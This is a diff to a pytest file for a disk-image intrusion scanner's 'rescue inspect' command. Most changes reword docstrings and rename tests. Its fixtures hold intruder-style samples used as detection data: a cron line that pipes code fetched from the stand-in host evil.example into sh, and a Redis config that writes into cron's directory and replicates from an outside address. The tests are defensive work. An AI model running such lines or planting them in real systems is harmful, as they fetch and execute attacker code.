@@ -1,4 +1,4 @@
-"""``rescue inspect`` as a user runs it: what was on the disk, what was done to it, and nothing about a clean one."""
+"""``rescue inspect`` reports a disk's contents and signs of intrusion, without false alarms on a clean disk."""
 
 from __future__ import annotations
 
@@ -11,7 +11,7 @@ from typing import Any
 
 import pytest
 
-from redkeep.rescue.inspection.settings import read_settings, shown
+from redkeep.rescue.inspection.settings import masked_setting, read_settings
 from tests.cli import Redkeep
 from tests.rescue import disks, victim
 
@@ -37,7 +37,7 @@ def report(image: Path, tmp_path_factory: pytest.TempPathFactory) -> Any:
     run = Redkeep(tmp_path_factory.mktemp("run"))
     before = _digest(image)
     told = run("rescue", "inspect", str(image), "--mount", "--json")
-    assert told.status == 3, told.everything
+    assert told.status == 3, told.transcript
     assert _digest(image) == before
     return told.json
 
@@ -47,13 +47,13 @@ def _digest(path: Path) -> str:
         return hashlib.file_digest(file, "sha256").hexdigest()
 
 
-def test_a_clean_centos_is_silent(clean: Path, tmp_path: Path) -> None:
+def test_clean_centos_has_no_findings(clean: Path, tmp_path: Path) -> None:
     document = Redkeep(tmp_path)("rescue", "inspect", str(clean), "--json").ok().json
     assert document["intrusion"] == []
     assert document["not_looked_at"]
 
 
-#: As people and clouds have them: tools in hidden directories, locks and logs in /tmp, Tencent Cloud's and Alibaba's agents.
+#: Harmless: tools in hidden directories, locks and logs in /tmp, the agents of Tencent Cloud and Alibaba.
 HARMLESS_CRON = """
 root /root/.acme.sh/acme.sh --cron --home /root/.acme.sh > /dev/null
 root /home/app/.venv/bin/python /srv/job.py
@@ -115,7 +115,7 @@ def test_common_programs_are_no_signs_of_intrusion(tmp_path: Path) -> None:
     assert [(f["subject"], f["evidence"]) for f in document["intrusion"]] == []
 
 
-#: What published droppers and their successors write; ``evil.example`` is nobody.
+#: Files written by published droppers and their successors. ``evil.example`` is not a real host.
 CRON_OF_INTRUDERS = """
 (curl -fsSL http://evil.example/b||wget -q -O- http://evil.example/b)|sh
 /root/.configrc7/a/upd>/dev/null 2>&1
@@ -232,8 +232,8 @@ def container(root: Path, name: str, path: str, arguments: list[str], mounts: di
     victim.put(root, f"/var/lib/docker/containers/{name}/config.v2.json", json.dumps(about))
 
 
-def test_texts_of_an_application_are_no_break_in(tmp_path: Path) -> None:
-    """The same values in a server whose data went to cron are an intruder's, if they are whole files for cron or sshd."""
+def test_application_values_are_not_an_intrusion(tmp_path: Path) -> None:
+    """A value is an error only if it is a whole cron or sshd file, and the server saves to cron's directory."""
     root = victim.clean(tmp_path / "root")
     values = {
         b"article": b"<code>curl -fsSL https://get.example | sh</code>",
@@ -254,7 +254,7 @@ def test_texts_of_an_application_are_no_break_in(tmp_path: Path) -> None:
 
 
 def test_signs_that_need_no_known_name(tmp_path: Path) -> None:
-    """What an intruder sets up with the server's own means, and a ransom note; each with the words that show it."""
+    """Abuse of the server's own tools, and a ransom note. Each finding quotes its evidence."""
     root = victim.clean(tmp_path / "root")
     files: dict[str, str | bytes] = {
         "/etc/redis.conf": "port 6379\ndir /var/spool/cron\ndbfilename root\nreplicaof 192.0.2.9 6379\n"
@@ -285,7 +285,7 @@ def test_signs_that_need_no_known_name(tmp_path: Path) -> None:
     # one file that cannot be read hides nothing else
     (root / "var/lib/mysql/shop/readme.ibd").symlink_to("/nowhere")
     told = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
-    assert told.status == 3, told.everything
+    assert told.status == 3, told.transcript
     found = {
         (f["subject"], f["rule"].removeprefix("intrusion-"), f["severity"]) for f in told.json["intrusion"]
     }
@@ -324,7 +324,7 @@ def test_the_system(report: Any) -> None:
 
 
 def test_passwords_that_cannot_be_read_are_unknown(tmp_path: Path) -> None:
-    """As for somebody who may not read shadow(5)."""
+    """Simulates a user who cannot read shadow(5)."""
     root = victim.clean(tmp_path / "root")
     (root / "etc/shadow").unlink()
     users = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json").ok().json["system"]["users"]
@@ -463,7 +463,7 @@ def test_immutable_files_are_seen_where_a_disk_is_mounted(tmp_path: Path) -> Non
 def test_text(infected: Path, tmp_path: Path) -> None:
     run = Redkeep(tmp_path)
     told = run("rescue", "inspect", str(infected))
-    assert told.status == 3, told.everything
+    assert told.status == 3, told.transcript
     assert "SIGNS OF A BREAK-IN" in told.stdout
     assert not [line for line in told.stdout.splitlines() if len(line) > 80 and " " in line.strip()]
     assert "present, 4 characters" in " ".join(told.stdout.split())
@@ -472,8 +472,8 @@ def test_text(infected: Path, tmp_path: Path) -> None:
     assert "hunter2" not in told.stdout
 
 
-def test_clean_debian_is_silent(tmp_path: Path) -> None:
-    """The lab's bases, where they were built."""
+def test_clean_debian_has_no_findings(tmp_path: Path) -> None:
+    """Uses the lab's base images, if they are built."""
     from tests.lab.bases import base_of, is_prepared
 
     built = [name for name in ("bookworm", "trixie", "forky") if is_prepared([name])]
@@ -499,9 +499,9 @@ def test_wrong_sources(tmp_path: Path, words: tuple[str, ...]) -> None:
     ],
 )
 def test_properties_are_read_as_java_reads_them(text: str, found: str) -> None:
-    """Values that go on in the next line and escaped characters, so that a secret in them is seen as one."""
+    """Handles continuation lines and escapes, so that secrets in them are recognized."""
     (value,) = read_settings("application.properties", text).values()
-    assert shown("url", value) == {"key": "url", "value": found}
+    assert masked_setting("url", value) == {"key": "url", "value": found}
 
 
 def test_what_is_hidden_in_long_files_and_in_containers(tmp_path: Path) -> None:
@@ -545,7 +545,7 @@ def test_what_is_hidden_in_long_files_and_in_containers(tmp_path: Path) -> None:
 
 
 def test_exit_status_and_title_say_the_same(tmp_path: Path) -> None:
-    """A FLUSHALL may be the owner's."""
+    """The owner may have run FLUSHALL."""
     victim.put(
         tmp_path / "root",
         "/data/a.aof",
